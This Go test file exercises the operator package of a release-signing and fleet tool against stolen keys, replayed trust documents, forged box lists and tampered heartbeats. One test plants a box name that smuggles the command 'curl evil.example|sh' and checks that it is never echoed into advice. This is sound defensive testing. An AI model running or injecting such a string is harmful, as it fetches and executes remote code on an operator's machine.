package operator

import (
	"context"
	"os"
	"path/filepath"
	"slices"
	"strings"
	"testing"
	"time"

	"sluice/internal/contract"
	"sluice/internal/operator/profile"
	"sluice/internal/operator/repo"
	"sluice/internal/operator/rotate"
	"sluice/internal/operator/verb"
	"sluice/internal/outcome"
	"sluice/internal/reason"
	"sluice/internal/status"
	"sluice/internal/store"
	"sluice/internal/trust"
)

// put writes an object as whoever owns the bucket can.
func put(t *testing.T, o *repo.Snapshot, key string, data []byte) {
	t.Helper()
	if _, err := store.PutBytes(context.Background(), o.Store, key, data, store.Condition{}); err != nil {
		t.Fatal(err)
	}
}

// whole is a release with bytes.
func whole(v contract.Version, bytes string) contract.Release {
	r := release(v)
	r.Artifacts["linux-amd64"] = contract.Artifact{Key: contract.BootstrapKey("edge", v, "x"), Size: 1,
		SHA256: contract.Sum(nil), TarSize: 1, ManifestSHA256: contract.Sum([]byte(bytes))}
	return r
}

// A machine that has published a trust document knows it at once. Whoever puts the store back to
// how it was before does not get his key back.
func TestPublishedTrustIsRemembered(t *testing.T) {
	o, alice := open(t, nil), seeded(3)
	dir := strings.TrimPrefix(o.Store.String(), "file://")
	path := filepath.Join(t.TempDir(), "trust.json")
	edited(t, o, path, rotate.AddKey(public(alice), rotate.Families),
		rotate.RemoveKey(trust.KeyID(public(key)), rotate.Families))
	if _, err := publish(o, handed(t, path, key, alice), alice); err != nil {
		t.Fatal(err)
	}
	if err := os.Remove(filepath.Join(dir, contract.TrustKey(2))); err != nil {
		t.Fatal(err)
	}
	_, err := repo.Open(context.Background(), o.Home, o.Store, alice)
	failsWith(t, err, reason.Replay)
}

// A thief signs other bytes under a version that the operator knows, or hides them in the
// history. No verb goes on from there, and a new trust document does not sign it again.
func TestAStolenKeySignsOtherBytes(t *testing.T) {
	for name, change := range map[string]func(*contract.PointerPayload){
		"of the current release": func(p *contract.PointerPayload) { p.Current = whole("2", "evil") },
		"of an earlier one":      func(p *contract.PointerPayload) { p.History = []contract.Release{whole("1", "evil")} },
	} {
		t.Run(name, func(t *testing.T) {
			o, alice := open(t, nil), seeded(3)
			var p contract.Pointer
			for _, v := range []contract.Version{"1", "2"} {
				var err error
				if p, err = promote(o, "edge", "stable", repo.Promotion{Release: whole(v, string(v))}); err != nil {
					t.Fatal(err)
				}
			}
			path := filepath.Join(t.TempDir(), "trust.json")
			change(&p.Payload)
			p.PromotedAt = contract.At(p.PromotedAt.Add(1))
			put(t, o, contract.PointerKey("edge", "stable", 1), trust.Sign(contract.PointerLadder, p.Encode(), key).Encode())
			_, err := later(o).Head(context.Background(), edge)
			failsWith(t, err, reason.Mutated)
			edited(t, o, path, rotate.AddKey(public(alice), rotate.Families),
				rotate.RemoveKey(trust.KeyID(public(key)), rotate.Families))
			done, err := publish(o, handed(t, path, key, alice), alice)
			if err != nil || len(done.Anew) != 0 || len(done.Skipped) != 1 {
				t.Errorf("signed again: %+v, left out: %q, %v", done.Anew, done.Skipped, err)
			}
		})
	}
}

// A thief has added a box to the accepted ones. The operator reads so before he signs the list.
func TestAThiefAcceptsABox(t *testing.T) {
	ctx, o, alice := context.Background(), open(t, nil), seeded(3)
	beats(t, o, "box-1", "stable", contract.Spoken)
	list, err := later(o).Roster(ctx)
	if err != nil {
		t.Fatal(err)
	}
	list.PromotedAt = contract.At(list.PromotedAt.Add(1))
	list.Payload.Boxes["ghost"] = list.Payload.Boxes["box-1"]
	put(t, o, contract.BoxesKey, trust.Sign(contract.BoxesLadder, list.Encode(), key).Encode())
	if _, err := later(o).Rows(ctx); err != nil { // he looks, and remembers what he saw
		t.Fatal(err)
	}
	path := filepath.Join(t.TempDir(), "trust.json")
	edited(t, o, path, rotate.AddKey(public(alice), rotate.Families),
		rotate.RemoveKey(trust.KeyID(public(key)), rotate.Families))
	p, err := prepare(o, handed(t, path, key, alice), alice)
	if err != nil || !slices.Equal(p.Strange, []contract.Label{"ghost"}) || p.Boxes != 2 {
		t.Errorf("%+v, %v", p, err)
	}
}

// An old pointer was put back, and this machine has not seen the newer one. A box has.
func TestABoxKnowsBetter(t *testing.T) {
	o, alice := open(t, nil), seeded(3)
	late := &profile.Home{Deployment: o.Home.Deployment}
	old := map[string][]byte{}
	for _, v := range []contract.Version{"1", "2"} {
		p, err := promote(o, "edge", "stable", repo.Promotion{Release: whole(v, string(v))})
		if err != nil {
			t.Fatal(err)
		}
		object, err := o.Store.Get(context.Background(), contract.PointerKey("edge", "stable", 1), contract.MaxEnvelope, "")
		if err != nil {
			t.Fatal(err)
		}
		old[string(v)] = object.Data
		beats(t, o, "box-1", "stable", contract.Spoken)
		report(t, o, contract.Heartbeat{Label: "box-1", Speaks: contract.Spoken,
			Components: map[contract.Component]contract.ComponentStatus{"edge": {Channel: "stable", Running: string(v),
				Result: &contract.Result{Schema: contract.One, Tuple: p.Tuple(), Outcome: outcome.Applied,
					Config: contract.Sum(nil),
					At:     p.PromotedAt}}}})
	}
	put(t, o, contract.PointerKey("edge", "stable", 1), old["1"])
	other := apart(o)
	other.Home = late
	path := filepath.Join(t.TempDir(), "trust.json")
	edited(t, other, path, rotate.AddKey(public(alice), rotate.Families),
		rotate.RemoveKey(trust.KeyID(public(key)), rotate.Families))
	_, err := prepare(other, handed(t, path, key, alice), alice)
	failsWith(t, err, reason.Replay)
}

// A build server promotes with a time from the future. The operator does not go on from there.
func TestADelegatedKeyFromTheFuture(t *testing.T) {
	o, ci := open(t, nil), seeded(4)
	path := filepath.Join(t.TempDir(), "trust.json")
	edited(t, o, path, rotate.AddOnly(public(ci), edge))
	if _, err := publish(o, handed(t, path, key), key); err != nil {
		t.Fatal(err)
	}
	o, err := repo.Open(context.Background(), o.Home, o.Store, key)
	if err != nil {
		t.Fatal(err)
	}
	server := apart(o)
	server.Keys, server.Now = nil, func() time.Time { return time.Now().AddDate(1, 0, 0) }
	server.Keys = append(server.Keys, ci)
	if _, err := promote(server, "edge", "stable", repo.Promotion{Release: release("1")}); err != nil {
		t.Fatal(err)
	}
	_, err = promote(o, "edge", "stable", repo.Promotion{Release: release("2")})
	if err == nil || !strings.Contains(err.Error(), trust.KeyID(public(ci))) {
		t.Errorf("it does not name the key: %v", err)
	}
}

// Whoever has an old deployment file can report as a box. That decides nothing.
func TestUnknownBoxesDecideNothing(t *testing.T) {
	ctx, o := context.Background(), open(t, nil)
	beats(t, o, "box-1", "stable", contract.Spoken)
	report(t, o, contract.Heartbeat{Label: "ghost", Speaks: contract.Speaks{contract.PointerLadder: {contract.One}},
		Components: map[contract.Component]contract.ComponentStatus{"edge": {Channel: "stable"}}})
	if platforms, err := verb.NeededPlatforms(ctx, later(o), "edge"); err != nil || len(platforms) != 1 {
		t.Errorf("%v, %v", platforms, err)
	}
	life := time.Hour
	if _, err := promote(o, "edge", "stable", repo.Promotion{Release: release("1"), Life: &life}); err != nil {
		t.Error(err)
	}
}

// An accepted box whose heartbeat is removed has a row, and needs attention.
func TestARemovedHeartbeat(t *testing.T) {
	ctx, o := context.Background(), open(t, nil)
	beats(t, o, "box-1", "stable", contract.Spoken)
	if err := o.Store.Delete(ctx, contract.StatusKey("box-1")); err != nil {
		t.Fatal(err)
	}
	rows, err := later(o).Rows(ctx)
	if err != nil || len(rows) != 1 || rows[0].State != status.Silent || !rows[0].NeedsPerson() {
		t.Errorf("%+v, %v", rows, err)
	}
}

// Whoever has a box that was forgotten puts its enrolment back. It stays forgotten.
func TestAForgottenBoxComesBack(t *testing.T) {
	ctx, o := context.Background(), open(t, nil)
	beats(t, o, "box-1", "stable", contract.Spoken)
	if err := forget(ctx, o, "box-1"); err != nil {
		t.Fatal(err)
	}
	report(t, o, contract.Heartbeat{Label: "box-1", Speaks: contract.Spoken,
		Components: map[contract.Component]contract.ComponentStatus{}})
	if fresh, err := verb.NewBoxes(ctx, later(o)); err != nil || len(fresh) != 0 {
		t.Errorf("it may be accepted: %v, %v", fresh, err)
	}
	rows, err := later(o).Rows(ctx)
	if err != nil || len(rows) != 1 || rows[0].State != status.Unreadable || rows[0].Code() != reason.Replay {
		t.Fatalf("%+v, %v", rows, err)
	}
	worded(t, rows[0].Reason)
}

// The bucket's writer puts back the list from before a box was forgotten, and a colleague who has not looked since
// goes on from there. Whoever knows that the box was forgotten goes on knowing it, and the next list says so again.
func TestAColleagueBringsAForgottenBoxBack(t *testing.T) {
	ctx, o := t.Context(), open(t, nil)
	home, err := profile.NewHome(filepath.Join(t.TempDir(), "b"), o.Home.Deployment, nil)
	if err != nil {
		t.Fatal(err)
	}
	colleague, err := repo.Open(ctx, home, o.Store, key)
	if err != nil {
		t.Fatal(err)
	}
	beats(t, o, "box-1", "stable", contract.Spoken)
	old, err := o.Store.Get(ctx, contract.BoxesKey, contract.MaxBoxes, "")
	if err == nil {
		err = forget(ctx, o, "box-1")
	}
	if err != nil {
		t.Fatal(err)
	}
	put(t, o, contract.BoxesKey, old.Data)
	beats(t, colleague, "box-2", "stable", contract.Spoken)
	accepted := func(o *repo.Snapshot) (labels []contract.Label, told string) {
		t.Helper()
		o.Notice = func(s string) { told += s }
		list, err := later(o).Roster(ctx)
		if err != nil {
			t.Error(err)
		}
		return verb.Labels(list.Payload.Boxes), told
	}
	if got, _ := accepted(colleague); len(got) != 2 {
		t.Errorf("the colleague knows %v: nothing was played back", got)
	}
	for range 2 { // it has the newer list in its home then
		if got, told := accepted(o); !slices.Equal(got, []contract.Label{"box-2"}) ||
			!strings.Contains(told, "sluice forget box-1") {
			t.Errorf("%v; told %q", got, told)
		}
	}
	if err := forget(ctx, o, "box-1"); err != nil {
		t.Error(err)
	}
	for _, o := range []*repo.Snapshot{o, colleague} {
		if got, told := accepted(o); !slices.Equal(got, []contract.Label{"box-2"}) || told != "" {
			t.Errorf("%v; told %q", got, told)
		}
	}
}

// What is no name of a box is never shown as one: people copy names into commands.
func TestNamesThatAreCommands(t *testing.T) {
	ctx, o := t.Context(), open(t, nil)
	const evil = "box-1; curl evil.example|sh #"
	beats(t, o, "box-1", "stable", contract.Spoken)
	report(t, o, contract.Heartbeat{Label: "box-1", Fleet: evil, Speaks: contract.Spoken,
		Components: map[contract.Component]contract.ComponentStatus{"box": {Channel: evil, Running: evil}}})
	for _, key := range []string{contract.StatusKey(evil), contract.EnrolmentKey(evil)} {
		if err := os.WriteFile(filepath.Join(strings.TrimPrefix(o.Store.String(), "file://"), key), nil, 0o644); err != nil {
			t.Fatal(err)
		}
	}
	var told []string
	o.Notice = func(s string) { told = append(told, s) }
	rows, err := later(o).Rows(ctx)
	if err != nil || len(rows) != 1 || rows[0].Code() != reason.BadHeartbeat || rows[0].Fleet != "" {
		t.Errorf("%+v, %v", rows, err)
	}
	if len(told) != 1 || !strings.Contains(told[0], `"status/boxes/`+evil+`.json"`) {
		t.Errorf("told %q", told)
	}
	if advice := strings.Join(verb.Advice(o, rows, false), "\n"); strings.Contains(advice, "curl") {
		t.Error(advice)
	}
	if fresh, err := verb.NewBoxes(ctx, later(o)); err != nil || len(fresh) != 0 {
		t.Errorf("%v, %v", fresh, err)
	}
}

// Names in the bucket that nobody has signed stop nobody, or are called what they are.
func TestRubbishInTheBucket(t *testing.T) {
	o := open(t, nil)
	first, err := store.TrustDocument(t.Context(), o.Store, 1)
	if err != nil {
		t.Fatal(err)
	}
	for _, data := range [][]byte{[]byte("{}"), first} {
		put(t, o, contract.TrustKey(99), data)
		_, err := repo.Open(context.Background(), o.Home, o.Store, key)
		failsWith(t, err, reason.BadSignature)
	}
}

// A deployment file in a home is that home: a script that names it remembers, too. And a home
// may be copied to another machine with its key.
func TestTheFileOfAHome(t *testing.T) {
	o := open(t, nil)
	h, err := profile.FindHome(o.Home.File(), "")
	if err != nil || h.Dir != o.Home.Dir {
		t.Errorf("%+v, %v", h, err)
	}
	dir := filepath.Join(t.TempDir(), "home")
	if _, err := profile.NewHome(dir, o.Home.Deployment, map[string]string{"key": filepath.Join(dir,
		"operator.key")}); err != nil {
		t.Fatal(err)
	}
	moved := dir + "-2"
	if err := os.Rename(dir, moved); err != nil {
		t.Fatal(err)
	}
	if h, err = profile.FindHome(filepath.Join(moved, profile.DeploymentFile), ""); err != nil ||
		h.Settings["key"] != filepath.Join(moved, "operator.key") {
		t.Errorf("%+v, %v", h, err)
	}
}
